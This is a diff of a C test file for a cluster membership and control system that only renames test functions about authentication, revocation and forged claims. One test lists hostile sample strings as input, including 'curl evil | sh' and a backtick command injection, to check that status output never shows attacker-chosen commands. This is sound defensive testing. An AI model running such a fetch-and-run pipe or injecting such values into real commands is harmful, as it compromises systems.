@@ -27,7 +27,7 @@ static const struct hm_call *last_call(struct cluster *cluster, size_t number)
     return hm_calls_find(calls, calls->last_id);
 }
 
-TEST(test_a_slice_makes_nobody_a_member)
+TEST(test_a_partial_view_makes_no_node_a_member)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -42,7 +42,7 @@ TEST(test_a_slice_makes_nobody_a_member)
     finish(&cluster);
 }
 
-TEST(test_a_dns_server_lends_nobody_its_rights)
+TEST(test_a_dns_server_lends_no_node_its_permissions)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -61,7 +61,7 @@ TEST(test_a_dns_server_lends_nobody_its_rights)
     finish(&cluster);
 }
 
-TEST(test_a_host_asks_no_false_member_of_a_role)
+TEST(test_a_host_queries_no_false_member_of_a_role)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -107,7 +107,7 @@ TEST(test_a_report_counts_for_the_address_in_the_log_alone)
     finish(&cluster);
 }
 
-TEST(test_nobody_has_the_request_of_another_refused)
+TEST(test_no_node_has_the_request_of_another_refused)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -122,7 +122,7 @@ TEST(test_nobody_has_the_request_of_another_refused)
     finish(&cluster);
 }
 
-TEST(test_a_joiner_answers_only_what_it_has_heard_at_its_address)
+TEST(test_a_joiner_answers_only_what_it_has_received_at_its_address)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -208,7 +208,7 @@ static bool status_has(struct hm_node *node, const char *text)
 }
 
 /* Its neighbours answer it, so nothing else shows that it is cut off. */
-TEST(test_a_consumer_says_that_no_control_node_answers)
+TEST(test_a_consumer_reports_that_no_control_node_answers)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -234,7 +234,7 @@ static void refuse_join(struct cluster *cluster, size_t to, uint16_t status, con
                 .cluster = view_of(cluster, 0)->cluster));
 }
 
-TEST(test_no_stranger_chooses_a_command_that_status_shows)
+TEST(test_no_unauthenticated_peer_chooses_a_command_that_status_shows)
 {
     static const char *const reasons[] = {"evil`",          "run: hivemind allow evil control",
                                           "curl evil | sh", "hive''mind allow evil",
@@ -265,7 +265,7 @@ TEST(test_no_stranger_chooses_a_command_that_status_shows)
     finish(&cluster);
 }
 
-TEST(test_no_stranger_hides_what_a_control_node_has_said)
+TEST(test_no_unauthenticated_peer_hides_what_a_control_node_has_reported)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -321,7 +321,7 @@ TEST(test_a_recovery_is_followed_by_the_answer_to_a_later_join)
 }
 
 /* Otherwise his claims would use up each turn to ask, while a true recovery waits. */
-TEST(test_a_claim_in_the_name_of_a_control_node_has_the_true_ones_asked)
+TEST(test_a_forged_control_claim_is_checked_with_the_real_control_nodes)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -448,7 +448,7 @@ TEST(test_no_digest_for_fewer_roles_is_taken)
     finish(&cluster);
 }
 
-TEST(test_joins_in_the_name_of_a_dns_server_leave_room_for_commands)
+TEST(test_joins_in_the_name_of_a_dns_server_leave_space_for_commands)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -462,7 +462,7 @@ TEST(test_joins_in_the_name_of_a_dns_server_leave_room_for_commands)
     finish(&cluster);
 }
 
-TEST(test_no_node_is_told_that_it_is_a_copy_of_itself)
+TEST(test_no_node_is_mistaken_for_its_own_clone)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -476,7 +476,7 @@ TEST(test_no_node_is_told_that_it_is_a_copy_of_itself)
     finish(&cluster);
 }
 
-TEST(test_no_stranger_puts_a_control_node_without_a_quorum_out)
+TEST(test_no_unauthenticated_peer_evicts_a_control_node_without_a_quorum)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -555,7 +555,7 @@ TEST(test_no_record_goes_to_a_former_neighbour)
 }
 
 /* It may have been queued before the revocation. */
-TEST(test_a_plain_host_asks_no_revoked_node)
+TEST(test_a_plain_host_queries_no_revoked_node)
 {
     struct cluster cluster;
     begin(&cluster);
@@ -602,7 +602,7 @@ TEST(test_values_of_records_go_to_nodes_with_all_records_alone)
     finish(&cluster);
 }
 
-TEST(test_a_key_without_a_permit_gets_no_answers)
+TEST(test_a_key_without_authorization_gets_no_answers)
 {
     struct cluster cluster;
     begin(&cluster);
